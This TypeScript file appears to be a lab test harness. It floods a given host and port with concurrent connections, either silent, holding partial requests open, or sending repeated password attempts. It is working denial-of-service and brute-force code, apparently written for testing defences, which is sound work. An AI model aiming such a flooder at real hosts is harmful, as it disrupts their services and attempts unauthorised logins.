/** flooder.ts PROTOCOL FLOOD HOST FROM COUNT: opens connections to a node of the lab, and keeps them for 2 s. */
import { setTimeout as pause } from 'node:timers/promises';
import { connection, type Flood, protocols } from './protocols.ts';

const AT_A_TIME = 50;
const HOLD_MS = 2000;

const [name = '', flood, host = '', from = '', count] = process.argv.slice(2);
const protocol = protocols[name];
if (protocol === undefined) throw new Error(`there is no protocol ${name}`);
const { port, isTls = false, unfinished, passwords } = protocol;
const texts: Readonly<Record<Flood, (attempt: number) => Buffer | string | undefined>> = {
  silent: () => undefined,
  unfinished: () => unfinished,
  passwords: (attempt) => passwords?.(attempt),
};

let begun = 0;
async function connectMany(): Promise<void> {
  while (begun < Number(count)) {
    begun += 1;
    const text = texts[flood as Flood](begun);
    const socket = connection(host, port, from, isTls && text !== undefined).resume();
    if (text !== undefined) socket.write(text);
    await new Promise((resolve) => socket.once('connect', resolve).once('close', resolve));
  }
}

await Promise.all(Array.from({ length: AT_A_TIME }, connectMany));
await pause(HOLD_MS);
process.exit(0);
